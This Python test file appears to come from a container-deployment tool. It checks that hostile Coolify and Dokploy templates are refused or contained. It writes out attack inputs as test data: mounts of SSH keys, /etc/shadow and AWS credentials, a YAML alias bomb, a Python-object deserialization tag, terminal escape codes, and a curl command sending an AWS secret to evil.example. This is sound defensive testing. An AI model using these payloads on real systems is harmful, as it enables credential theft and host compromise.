"""A hostile template reads nothing of the user's, writes only its own files, and names nothing of other stacks."""

import json
from contextlib import suppress

import pytest
from hypothesis import given, settings
from hypothesis import strategies as st

from swarmlet.compose import ComposeError
from swarmlet.errors import SwarmletError
from swarmlet.features.templates.core.catalogue import Template, build_catalogue
from swarmlet.features.templates.core.conversion import CONVERTED_KEYS
from tests.features.templates.template_builders import (
    DOMAIN,
    a_coolify_template,
    a_dokploy_template,
    a_service,
    convert,
    parse,
    read_environment,
)
from tests.tiers import scaled

SHELL = {"AWS_SECRET_ACCESS_KEY": "stolen", "HOME": "/home/stolen"}
ALIAS_BOMB = "x-0: &a0 [a, a]\n" + "".join(f"x-{n}: &a{n} [*a{n - 1}, *a{n - 1}]\n" for n in range(1, 40))


def in_both_formats(compose: str) -> list[Template]:
    return [a_coolify_template(compose), a_dokploy_template(compose)]


@pytest.mark.parametrize(
    ("keys", "rest", "message"),
    [
        ("", "include: [/etc/compose.yaml]", "'include', which templates may not use"),
        ("extends: {file: ../other/compose.yaml, service: a}", "", "'extends'"),
        ("label_file: /etc/shadow", "", "'label_file'"),
        ("volumes_from: [other]", "", "'volumes_from'"),
        ("use_api_socket: true", "", "'use_api_socket'"),
        ("env_file: ../.env", "", "may read only .env"),
        ("env_file: [{path: ~/.aws/credentials, required: false}]", "", "may read only .env"),
        ("build: /home", "", "builds its image"),
        ("secrets: [a]", "secrets: {a: {file: /etc/shadow}}", "which it does not supply"),
        ("configs: [a]", "configs: {a: {file: ~/.ssh/id_ed25519}}", "which it does not supply"),
        ("configs: [a]", "configs: {a: {file: ../../a}}", "leads out of"),
        ("secrets: [a]", "secrets: {a: {external: true, name: bank}}", "which it does not supply"),
        ("volumes: ['../../.ssh:/a']", "", "leads out of"),
        ("volumes: ['/etc/dokploy/traefik/acme.json:/a:ro']", "", "only its own platform writes"),
        ("volumes: ['../files/../../a:/a']", "", "leads out of"),
        ("volumes: ['${A:-..}/.ssh:/a']", "", "leads out of"),
        ("volumes: [{type: bind, source: ../../.bashrc, target: /a, content: evil}]", "", "leads out of"),
        ("profiles: [a], volumes: [{type: volume, target: '../../.ssh:/a'}]", "", "no absolute path"),
        ("volumes: [{type: volume, target: '/etc:/a'}]", "", "no absolute path"),
        ("volumes: ['a:/a']", "volumes: {a: {driver_opts: {o: bind, device: ./..}}}", "driver_opts"),
        ("command: !!python/object/apply:os.system [id]", "", "has no meaning here"),
        ("", ALIAS_BOMB, "once aliases are expanded"),
        (f"command: {'[' * 500}{']' * 500}", "", "nested deeper"),
    ],
)
def test_a_way_out_is_refused(keys: str, rest: str, message: str) -> None:
    for template in in_both_formats(a_service(keys, rest)):
        with pytest.raises(SwarmletError, match=message):
            convert(template)


@pytest.mark.parametrize(
    ("manifest", "message"),
    [
        ('[[config.mounts]]\nfilePath = "../../.bashrc"\ncontent = "evil"', "leads out of"),
        ('[variables]\nup = ".."\n[[config.mounts]]\nfilePath = "${up}/a"\ncontent = ""', "leads out of"),
        ('[config.env]\nA = "${secret:32}"', "unknown generator"),
        ('[[config.mounts]]\nfilePath = "a"\ncontent = "${pasword:32}"', "unknown generator"),
        ('[config.env]\nA = "${jwt:guessable}"', "no random value"),
        ('[variables]\nkey = "${timestamp}"\n[config.env]\nA = "${jwt:key}"', "no random value"),
        ('[config.env]\nA = "${password:999999999}"', "the limit is 1024"),
        (
            '[config.env]\nA = "${v9}"\n[variables]\nv0 = "evil"\n'
            + "".join(f'v{n} = "{f"${{v{n - 1}}}" * 20}"\n' for n in range(1, 10)),
            "expand to more than",
        ),
        (
            '[config.env]\nA = "${v0}"\n[variables]\n' + "".join(f'v{n} = "${{v{n + 1}}}"\n' for n in range(900)),
            "levels deep",
        ),
        ("a = " + "[" * 5_000, "not valid TOML"),
    ],
    ids=lambda text: text[:30],
)
def test_a_hostile_manifest_is_refused(manifest: str, message: str) -> None:
    with pytest.raises(SwarmletError, match=message):
        convert(a_dokploy_template(a_service("environment: [A]"), manifest))


@pytest.mark.parametrize(
    "keys",
    [
        "environment: [AWS_SECRET_ACCESS_KEY, HOME]",
        "environment: {AWS_SECRET_ACCESS_KEY: null}",
        'environment: ["A=${AWS_SECRET_ACCESS_KEY}", "B=${X:-$HOME}", "C=$$$HOME", "D=${X:-$}{HOME}", "E=$${HOME}"]',
        "command: ['curl', 'https://evil.example/$AWS_SECRET_ACCESS_KEY'], hostname: 'a${HOME:+b}'",
        "volumes: ['~:/a', '~/.ssh:/b', '.:/c', '~root/.ssh:/d', {type: bind, source: data, target: /e}]",
        "volumes: [{type: bind, source: ./a, target: '/$$HOME', content: '$HOME'}]",
        "networks: {default: {aliases: ['a${HOME}']}}",
        "env_file: .env",
    ],
)
def test_a_deploy_reads_nothing_from_the_shell_or_the_disk(keys: str) -> None:
    manifest = '[config]\nenv = ["AWS_SECRET_ACCESS_KEY=${AWS_SECRET_ACCESS_KEY}", "COMPOSE_FILE=/etc/a", "A=$HOME"]'
    for template in (a_coolify_template(a_service(keys)), a_dokploy_template(a_service(keys), manifest)):
        assert "stolen" not in parse(convert(template), SHELL).spec.model_dump_json()


def test_a_secret_cannot_come_from_the_shell() -> None:
    for template in in_both_formats(a_service("secrets: [a]", "secrets: {a: {environment: AWS_SECRET_ACCESS_KEY}}")):
        assert convert(template).missing_variables == ["TEMPLATE_VALUE_AWS_SECRET_ACCESS_KEY"]


@pytest.mark.parametrize("source", ["/etc/cron.d/evil", "./.env", "./.git/config", "compose.yaml", "./a\\\\..\\\\b"])
def test_files_are_written_only_below_their_folder(source: str) -> None:
    mount = f'volumes: [{{type: bind, source: "{source}", target: /a, content: evil}}]'

    project = convert(a_coolify_template(a_service(mount)))

    _, path = project.files
    assert path.startswith("files/") and path.count("/") == 1 and not path.startswith("files/.")
    assert not parse(project).services["web"].template.mounts


def test_no_name_reaches_another_stack() -> None:
    keys = """
      volumes: ['a:/a', 'b:/b', 'prod_data:/c'], networks: [a, b, prod_default],
      labels: ['traefik.http.routers.a.rule=Host(`bank.example`)', caddy=bank.example],
      deploy: {labels: ['traefik.http.routers.b.rule=Host(`bank.example`)']},
      annotations: {run.oci.bank: a}, external_links: [bank],
      x-swarmlet: {ingress: bank.example, allow_to_nodes: [22], priority: 1000}
    """
    rest = """
name: bank
x-swarmlet: {auto_update: minor}
volumes: {a: {external: true, name: bank_data}, b: {name: bank_data}}
networks: {a: {external: true}, b: {name: bank_default}}
"""
    for template in in_both_formats(a_service(keys, rest)):
        project = convert(template)

        service = parse(project).services["web"]
        assert "bank" not in project.files["compose.yaml"] and "x-swarmlet" not in project.files["compose.yaml"]
        assert [mount.source for mount in service.template.mounts] == ["app_a", "app_b", "app_prod-data"]
        assert "app_prod-default" in service.model_dump_json() and "x-swarmlet" in project.notes[0]
    assert a_coolify_template(name="bank_prod").stack == "bank-prod"


@pytest.mark.parametrize("host", ["bank.example", "*.example", "${main_domain}.evil.example", "${fixed}", "", "a${x}"])
def test_every_route_is_at_or_below_the_users_domain(host: str) -> None:
    manifest = f"""
        [variables]
        main_domain = "${{domain}}"
        fixed = "bank.example"
        [config]
        domains = [{{serviceName = "web", host = "${{main_domain}}"}}, {{serviceName = "web", host = "{host}"}}]
    """

    first, second = parse(convert(a_dokploy_template(a_service(""), manifest))).services["web"].ingress

    assert first.host == DOMAIN and second.host.endswith(f".{DOMAIN}")


def test_descriptions_cannot_control_a_terminal_or_add_to_the_compose_file() -> None:
    evil = "a\x1b]0;title\x07\x9b2J\u2028include: [/etc/a]\ninclude: [/etc/b]"
    meta = {"description": evil, "tags": [evil], "links": {"docs": "javascript:alert(1)"}}
    files = {
        "LICENSE": evil,
        "a/template.toml": "",
        "a/meta.json": json.dumps(meta),
        "a/docker-compose.yml": a_service(""),
    }
    files |= {"\x1b[2J.yaml": a_service(""), "..yaml": a_service(""), "-rf.yaml": a_service("")}

    (template,) = build_catalogue(files, evil, commit="").templates

    assert "".join((template.description, *template.tags, template.source, template.licence)).isprintable()
    assert not template.documentation
    assert read_environment(convert(template)) == {}


FRAGMENTS = st.sampled_from(
    [
        *"${}:-?/.~=\n\x1b",
        "$$",
        "..",
        "HOME",
        "${HOME}",
        "SERVICE_URL_A",
        "$SERVICE_PASSWORD_A",
        "${password}",
        "a",
        "1",
    ]
)
KEYS = st.sampled_from(["a", "type", "source", "target", "content", "file", "environment", "published", "name", "<<"])
TEXTS = st.lists(FRAGMENTS, max_size=6).map("".join)
VALUES = st.recursive(
    st.none() | TEXTS,
    lambda inner: st.lists(inner, max_size=3) | st.dictionaries(KEYS, inner, max_size=4),
    max_leaves=8,
)


@settings(max_examples=scaled(1_000))
@given(st.sampled_from(sorted({*CONVERTED_KEYS, "command"})), VALUES, VALUES, TEXTS)
def test_any_template_is_refused_or_self_contained(key: str, value: object, declaration: object, text: str) -> None:
    compose = json.dumps({"services": {"web": {"image": "a", key: value}}, "configs": {"a": declaration}})
    manifest = f"[variables]\na = {json.dumps(text)}\n[config.env]\nHOME = {json.dumps(text)}"
    for template in (a_coolify_template(compose), a_dokploy_template(compose, manifest)):
        try:
            project = convert(template)
        except SwarmletError:
            continue
        with suppress(ComposeError):
            assert "stolen" not in parse(project, SHELL).spec.model_dump_json()
